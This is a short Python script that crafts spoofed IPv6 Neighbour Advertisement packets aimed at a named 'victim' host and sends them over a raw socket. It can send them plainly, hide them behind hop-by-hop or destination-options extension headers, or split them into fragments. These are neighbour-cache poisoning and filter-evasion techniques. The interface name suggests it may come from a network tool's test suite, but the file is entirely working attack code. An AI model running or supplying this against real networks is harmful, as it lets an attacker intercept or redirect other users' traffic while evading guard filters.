"""Send a neighbour advertisement: plain, behind extension headers, or in fragments."""

import socket
import struct
import sys

source_mac, victim_mac, source, victim, target, how = sys.argv[1:]
ends = socket.inet_pton(socket.AF_INET6, source) + socket.inet_pton(socket.AF_INET6, victim)
says = bytes.fromhex("8800000060000000") + socket.inet_pton(socket.AF_INET6, target)
says += b"\2\1" + bytes.fromhex(source_mac.replace(":", ""))
total = sum(struct.unpack(">36H", ends + struct.pack(">2I", len(says), 58) + says))
while total >> 16:
    total = (total & 0xFFFF) + (total >> 16)
says = says[:2] + struct.pack(">H", ~total & 0xFFFF) + says[4:]
options = bytes.fromhex("3a00010400000000")


def fragment(at, more):
    return struct.pack(">BBHI", 58, 0, at | more, 7)


packets = {
    "openly": [(58, says)],
    "behind options of each hop": [(0, options + says)],
    "behind options of the destination": [(60, options + says)],
    "in one fragment": [(44, fragment(0, 0) + says)],
    "in fragments": [(44, fragment(0, 1) + says[:8]), (44, fragment(8, 0) + says[8:])],
}
raw = socket.socket(socket.AF_PACKET, socket.SOCK_RAW)
raw.bind(("ethwe", 0))
for kind, body in packets[how]:
    head = struct.pack(">IHBB", 6 << 28, len(body), kind, 255) + ends
    raw.send(bytes.fromhex((victim_mac + source_mac).replace(":", "")) + b"\x86\xdd" + head + body)
